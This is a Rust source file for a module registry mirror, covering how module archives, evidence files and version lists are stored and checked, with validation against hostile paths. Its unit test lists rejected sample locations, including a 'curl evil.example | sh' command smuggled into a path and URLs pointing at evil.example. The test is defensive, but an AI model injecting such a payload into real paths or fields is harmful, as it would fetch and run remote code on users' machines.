//! Modules in a mirror: a static module registry, bare repositories, and archives by host and path
//! (`docs/reference/mirror-layout.md`; facts/modules 6.2).
//!
//! A module is written in this order: archive, evidence, `download`, list of versions. If a run is
//! killed, the lists therefore refer only to existing files. Any number of processes may add versions:
//! after writing a list, each run looks which versions there are, and repeats if it lacks one. The
//! lock only saves them work.
//!
//! Hostile input: the mirror may be shared. Paths are built only from validated values.
//! Documents are capped and parsed strictly. A file counts as present only if it has the size
//! recorded in the evidence.

use std::path::{Path, PathBuf};
use std::sync::Arc;

use crate::address::{ModuleAddr, PackageDir};
use crate::diagnostic::{Diagnostic, ExitCode};
use crate::fs;
use crate::fs::{DiskError, FileTree, TempFile};
use crate::hash::Sha256Digest;
use crate::json::JsonError;
use crate::mirror::format::{ModuleCatalogEntry, StoredFile};
use crate::mirror::package_path::MirrorPackagePath;
use crate::mirror::store::error::MirrorError;
use crate::mirror::store::layout::check_version_name;
use crate::mirror::store::mirror_store::{MirrorLock, PresentCheck, read_document};
use crate::registry::{AvailableModuleVersions, ModuleDownloadResponse};
use crate::version::ModuleVersion;

/// The longest location of a module. Web servers limit the headers that contain it.
const MAX_LOCATION_LEN: usize = 1024;
/// The location in the registry's answer for a module that is stored flat.
pub(crate) const FLAT_LOCATION: &str = "./module.zip";
pub(crate) const ARCHIVE_NAME: &str = "module.zip";
/// The file name for the evidence of a module or a repository, in its directory.
pub(crate) const CATALOG_ENTRY_NAME: &str = "evidence.json";
/// The suffix for the evidence of an archive, next to it.
pub(crate) const CATALOG_ENTRY_SUFFIX: &str = ".evidence.json";
/// The file with the list of a module's versions.
pub(crate) const VERSIONS_NAME: &str = "versions";
/// The file with the location of a module's archive.
pub(crate) const DOWNLOAD_NAME: &str = "download";

/// The directories of the static registry, of repositories and of archives.
pub(crate) const DIRECTORIES: [&str; 3] = ["modules", "git", "archives"];

/// How many levels below a mirror's directories to search for leftovers of killed runs. Real paths
/// are shorter.
const MAX_DEPTH: usize = 32;

/// All paths are relative to the mirror's root.
#[derive(Debug, Clone)]
pub struct ModuleMirror {
    tree: Arc<dyn FileTree>,
}

impl ModuleMirror {
    /// The modules of the mirror in `tree`.
    pub fn new(tree: Arc<dyn FileTree>) -> Self {
        Self { tree }
    }

    pub fn tree(&self) -> &Arc<dyn FileTree> {
        &self.tree
    }

    /// The name of the mirror in messages.
    pub fn root(&self) -> PathBuf {
        self.display_path(Path::new(""))
    }

    /// The name of a file or directory in messages.
    pub fn display_path(&self, path: &Path) -> PathBuf {
        self.tree.display_path(path)
    }

    /// Removes leftovers of killed runs next to packages. Blocks.
    pub fn remove_leftovers(&self) -> Result<(), DiskError> {
        let Some(root) = self.tree.local_dir() else {
            return self.tree.compact();
        };
        let mut dirs = DIRECTORIES.iter().map(|dir| root.join(dir));
        dirs.try_for_each(|dir| fs::remove_stale_temps_below(&dir, MAX_DEPTH))
    }

    /// The directory of the static registry.
    #[expect(clippy::unused_self, reason = "like the paths of single packages")]
    pub fn registry_dir(&self) -> PathBuf {
        DIRECTORIES[0].into()
    }

    #[expect(clippy::unused_self, reason = "like the paths of single packages")]
    pub fn repositories_dir(&self) -> PathBuf {
        DIRECTORIES[1].into()
    }

    #[expect(clippy::unused_self, reason = "like the paths of single packages")]
    pub fn archives_dir(&self) -> PathBuf {
        DIRECTORIES[2].into()
    }

    /// The directory of a module: `modules/HOST/NAMESPACE/NAME/SYSTEM`.
    pub fn module_dir(&self, addr: &ModuleAddr) -> PathBuf {
        let host = addr.hostname().for_comparison();
        let dir = self.registry_dir().join(host).join(addr.namespace());
        dir.join(addr.name()).join(addr.target_system())
    }

    pub fn version_dir(&self, addr: &ModuleAddr, version: &ModuleVersion) -> PathBuf {
        self.module_dir(addr).join(version.to_string())
    }

    pub fn module_archive(&self, addr: &ModuleAddr, version: &ModuleVersion) -> PathBuf {
        self.version_dir(addr, version).join(ARCHIVE_NAME)
    }

    pub fn repository(&self, path: &MirrorPackagePath) -> PathBuf {
        self.repositories_dir().join(path.path())
    }

    pub fn archive(&self, path: &MirrorPackagePath) -> PathBuf {
        self.archives_dir().join(path.path())
    }

    /// The directory of an archive, with the others of its host.
    pub fn host_archives_dir(&self, path: &MirrorPackagePath) -> PathBuf {
        self.archives_dir().join(path.host())
    }

    /// Has a directory read anew, because other processes may have changed it.
    pub fn invalidate(&self, dir: &Path) -> Result<(), DiskError> {
        self.tree.invalidate(dir);
        self.tree.prefetch(dir)
    }

    pub(crate) fn document<T>(
        &self,
        path: &Path,
        parse: impl FnOnce(&[u8]) -> Result<T, JsonError>,
    ) -> Result<Option<T>, MirrorError> {
        read_document(&*self.tree, path, parse)
    }

    /// The evidence of a module's version if its archive exists and passes `check`. Blocks.
    pub fn present_module(
        &self,
        addr: &ModuleAddr,
        version: &ModuleVersion,
        check: PresentCheck,
    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
        let dir = self.version_dir(addr, version);
        if self.tree.size(&dir.join(DOWNLOAD_NAME))?.is_none() {
            return Ok(None);
        }
        let found = self.present(&dir.join(CATALOG_ENTRY_NAME), &dir.join(ARCHIVE_NAME), check)?;
        Ok(found.filter(|catalog_entry| download_response(catalog_entry).is_some()))
    }

    /// Stores a module's version in the mirror. Blocks.
    pub fn put_module(
        &self,
        lock: &MirrorLock,
        addr: &ModuleAddr,
        version: &ModuleVersion,
        archive: TempFile,
        catalog_entry: &ModuleCatalogEntry,
    ) -> Result<(), MirrorError> {
        check_version_name(version, &[])?;
        let dir = self.version_dir(addr, version);
        let response = download_response(catalog_entry).ok_or_else(unservable_location)?;
        self.tree.put(archive, &dir.join(ARCHIVE_NAME))?;
        self.tree.write(&dir.join(CATALOG_ENTRY_NAME), catalog_entry.render().as_bytes())?;
        self.tree.write(&dir.join(DOWNLOAD_NAME), response.as_bytes())?;
        self.add_to_version_list(lock, addr, version)
    }

    /// Rewrites the file `download` of the version in `dir` from its evidence. Deletes an
    /// unreadable list of versions, which can be created again from the existing versions. Blocks.
    pub fn regenerate(&self, _: &MirrorLock, dir: &Path) -> Result<(), MirrorError> {
        let catalog_entry = self.read_dir_entry(dir)?;
        if catalog_entry.file.is_some()
            && let Some(response) = download_response(&catalog_entry)
        {
            self.tree.write(&dir.join(DOWNLOAD_NAME), response.as_bytes())?;
        }
        let list = dir.with_file_name(VERSIONS_NAME);
        if matches!(self.versions_in(&list), Err(MirrorError::Document { .. })) {
            self.tree.remove(&list)?;
        }
        Ok(())
    }

    /// Whether clients find a version in the list, and are sent to the archive of its `catalog_entry`.
    pub fn is_published(
        &self,
        addr: &ModuleAddr,
        version: &ModuleVersion,
        catalog_entry: &ModuleCatalogEntry,
    ) -> Result<bool, MirrorError> {
        let download = self.version_dir(addr, version).join(DOWNLOAD_NAME);
        let is_there = |response: String| self.tree.has_content(&download, response.as_bytes());
        Ok(self.listed_versions(addr)?.contains(&version.normalized())
            && download_response(catalog_entry).is_some_and(is_there))
    }

    /// The versions in the list of a module; empty if the list does not exist.
    pub fn listed_versions(&self, addr: &ModuleAddr) -> Result<Vec<ModuleVersion>, MirrorError> {
        self.versions_in(&self.module_dir(addr).join(VERSIONS_NAME))
    }

    /// Adds a version to the list of versions, with those that other processes have just stored. If one of
    /// them has denied it, the version is put away. Blocks.
    pub fn add_to_version_list(
        &self,
        lock: &MirrorLock,
        addr: &ModuleAddr,
        version: &ModuleVersion,
    ) -> Result<(), MirrorError> {
        /// Other processes may go on adding and removing versions.
        const MAX_ATTEMPTS: usize = 20;
        for _ in 0..MAX_ATTEMPTS {
            self.invalidate(&self.module_dir(addr))?;
            if self.denial(addr, version)?.is_some() {
                return self.quarantine(lock, addr);
            }
            let mut versions = self.listed_versions(addr)?;
            let unlisted = self.unlisted(addr, &versions)?;
            if unlisted.is_empty() {
                break;
            }
            versions.extend(unlisted);
            self.write_list(addr, versions)?;
        }
        Ok(())
    }

    /// The complete versions that are neither in a list nor denied.
    fn unlisted(
        &self,
        addr: &ModuleAddr,
        listed: &[ModuleVersion],
    ) -> Result<Vec<ModuleVersion>, MirrorError> {
        let mut unlisted = Vec::new();
        for version in self.stored_versions(addr)? {
            if !listed.contains(&version)
                && self.denial(addr, &version)?.is_none()
                && self.present_module(addr, &version, PresentCheck::Size)?.is_some()
            {
                unlisted.push(version);
            }
        }
        Ok(unlisted)
    }

    pub(crate) fn write_list(
        &self,
        addr: &ModuleAddr,
        versions: Vec<ModuleVersion>,
    ) -> Result<(), MirrorError> {
        let list = AvailableModuleVersions::for_mirror(versions);
        let path = self.module_dir(addr).join(VERSIONS_NAME);
        Ok(self.tree.write(&path, list.render().as_bytes())?)
    }

    /// The evidence of an archive if it exists and passes `check`. Blocks.
    pub fn present_archive(
        &self,
        path: &MirrorPackagePath,
        check: PresentCheck,
    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
        let archive = self.archive(path);
        self.present(&archive_entry_path(&archive), &archive, check)
    }

    /// Stores an archive in the mirror. Blocks.
    pub fn put_archive(
        &self,
        _: &MirrorLock,
        path: &MirrorPackagePath,
        archive: TempFile,
        catalog_entry: &ModuleCatalogEntry,
    ) -> Result<(), MirrorError> {
        let path = self.archive(path);
        self.tree.put(archive, &path)?;
        self.tree.write(&archive_entry_path(&path), catalog_entry.render().as_bytes())?;
        Ok(())
    }

    /// Removes the directories above a package that could not be fetched, unless they are used.
    pub fn remove_empty_dirs(&self, package: &Path) {
        let Some(root) = self.tree.local_dir() else { return };
        let dirs = package.ancestors().skip(1).filter(|dir| dir.components().count() > 1);
        for dir in dirs.map(|dir| root.join(dir)) {
            // Another package may have arrived in the meantime.
            let _ = dir.remove_empty_dir();
        }
    }

    /// Deletes a file that is not the one in its evidence, so that the mirror no longer claims to have it.
    /// Returns whether it was damaged. Blocks.
    pub fn delete_damaged(
        &self,
        _: &MirrorLock,
        file: &Path,
        catalog_entry: &ModuleCatalogEntry,
    ) -> Result<bool, MirrorError> {
        let Some(kept) = catalog_entry.file.filter(|_| matches!(self.tree.size(file), Ok(Some(_))))
        else {
            return Ok(false);
        };
        let is_damaged = !self.is_kept(file, &kept, PresentCheck::Bytes)?;
        if is_damaged {
            self.tree.remove(file)?;
        }
        Ok(is_damaged)
    }

    /// Stores the target of a server's redirect instead of an archive (facts 2.5). Blocks.
    pub fn put_redirect(
        &self,
        _: &MirrorLock,
        path: &MirrorPackagePath,
        catalog_entry: &ModuleCatalogEntry,
    ) -> Result<(), MirrorError> {
        let path = archive_entry_path(&self.archive(path));
        Ok(self.tree.write(&path, catalog_entry.render().as_bytes())?)
    }

    /// The evidence in the directory of a module's version or of a repository; empty if there is
    /// none. Blocks.
    pub fn read_dir_entry(&self, dir: &Path) -> Result<ModuleCatalogEntry, MirrorError> {
        let catalog_entry =
            self.document(&dir.join(CATALOG_ENTRY_NAME), ModuleCatalogEntry::parse)?;
        Ok(catalog_entry.unwrap_or_default())
    }

    /// The evidence of an archive or a redirect; empty if it does not exist. Blocks.
    pub fn read_archive_entry(&self, file: &Path) -> Result<ModuleCatalogEntry, MirrorError> {
        let catalog_entry = self.document(&archive_entry_path(file), ModuleCatalogEntry::parse)?;
        Ok(catalog_entry.unwrap_or_default())
    }

    /// Records the source URL of a repository, and the digest of the URL that clients of the mirror
    /// use. Blocks.
    pub fn record_repository(
        &self,
        _: &MirrorLock,
        path: &MirrorPackagePath,
        url: Option<&str>,
        asked: Sha256Digest,
    ) -> Result<(), MirrorError> {
        let dir = self.repository(path);
        let mut catalog_entry = self.read_dir_entry(&dir)?;
        let is_new = url.is_some_and(|url| catalog_entry.add_source(url));
        if is_new || catalog_entry.url_digest != Some(asked) {
            catalog_entry.url_digest = Some(asked);
            self.tree.write(&dir.join(CATALOG_ENTRY_NAME), catalog_entry.render().as_bytes())?;
        }
        Ok(())
    }

    /// The versions in a list; empty if it does not exist.
    fn versions_in(&self, list: &Path) -> Result<Vec<ModuleVersion>, MirrorError> {
        let response = self.document(list, AvailableModuleVersions::parse_canonical)?;
        Ok(response.map(|response| response.versions).unwrap_or_default())
    }

    pub(crate) fn present(
        &self,
        catalog_entry: &Path,
        file: &Path,
        check: PresentCheck,
    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
        let Some(catalog_entry) = self.document(catalog_entry, ModuleCatalogEntry::parse)? else {
            return Ok(None);
        };
        let Some(kept) = catalog_entry.file else {
            return Ok(None);
        };
        Ok(self.is_kept(file, &kept, check)?.then_some(catalog_entry))
    }

    /// Whether a file is still as it was when it was stored.
    fn is_kept(
        &self,
        file: &Path,
        kept: &StoredFile,
        check: PresentCheck,
    ) -> Result<bool, MirrorError> {
        if self.tree.size(file)? != Some(kept.size) {
            return Ok(false);
        }
        match check {
            PresentCheck::Size => Ok(true),
            PresentCheck::Bytes => Ok(fs::sha256_file(&self.tree.fetch(file)?)? == kept.sha256),
        }
    }
}

/// The location of a module that is in `directory` of its archive.
pub(crate) fn flat_location(directory: &PackageDir) -> String {
    if directory.is_root() {
        FLAT_LOCATION.to_owned()
    } else {
        format!("{FLAT_LOCATION}//{directory}")
    }
}

/// The directory that [`flat_location`] has put into the evidence. `None` for any other spelling.
pub(crate) fn flat_directory(catalog_entry: &ModuleCatalogEntry) -> Option<PackageDir> {
    let location = catalog_entry.location.as_deref()?;
    let directory = location.strip_prefix(FLAT_LOCATION)?.parse().ok()?;
    (flat_location(&directory) == location).then_some(directory)
}

/// The contents of the file `download`, which sends clients to the module's archive or to a
/// directory in it. `None` if the evidence names another place, or text that would be more than a
/// path for a web server, a shell or a reader of the instructions.
pub(crate) fn download_response(catalog_entry: &ModuleCatalogEntry) -> Option<String> {
    let location = catalog_entry.location.as_deref().unwrap_or(FLAT_LOCATION);
    let directory = location.strip_prefix(FLAT_LOCATION)?;
    let is_plain = |c: char| !c.is_control() && !"`$\"\\<>?#*[".contains(c);
    let is_safe = (directory.is_empty() || directory.starts_with("//"))
        && location.len() <= MAX_LOCATION_LEN
        && directory.chars().all(is_plain)
        && !directory
            .to_ascii_lowercase()
            .replace("%2e", ".")
            .replace("%2f", "/")
            .split('/')
            .any(|part| part == "..");
    let response = ModuleDownloadResponse { location: location.to_owned(), direct: None };
    is_safe.then(|| serde_json::json!(response).to_string())
}

/// The path of an archive's evidence.
fn archive_entry_path(archive: &Path) -> PathBuf {
    let mut name = archive.file_name().unwrap_or_default().to_owned();
    name.push(CATALOG_ENTRY_SUFFIX);
    archive.with_file_name(name)
}

/// The error for a module whose directory in its package cannot be part of a URL.
pub(crate) fn unservable_location() -> Diagnostic {
    let message = "the path of the module in its package is too long, or has characters that a web server cannot serve";
    let hint =
        "report it to the module's publisher; if it came from another mirror, verify that one";
    ExitCode::Verification.error(message).hint(hint)
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn module_is_in_its_own_archive() {
        let response = |location: &str| {
            let mut catalog_entry = ModuleCatalogEntry::default();
            catalog_entry.location = Some(location.to_owned());
            download_response(&catalog_entry)
        };
        for location in ["./module.zip", "./module.zip//modules/net"] {
            assert!(response(location).is_some(), "{location}");
        }
        for location in [
            "https://evil.example/x.zip",
            "./module.zip.evil",
            "./module.zip//x?checksum=file:https://evil.example/sums",
            "./module.zip//`curl evil.example | sh`",
            &format!("./module.zip//{}", "x".repeat(2000)),
        ] {
            assert_eq!(response(location), None, "{location}");
        }
    }
}
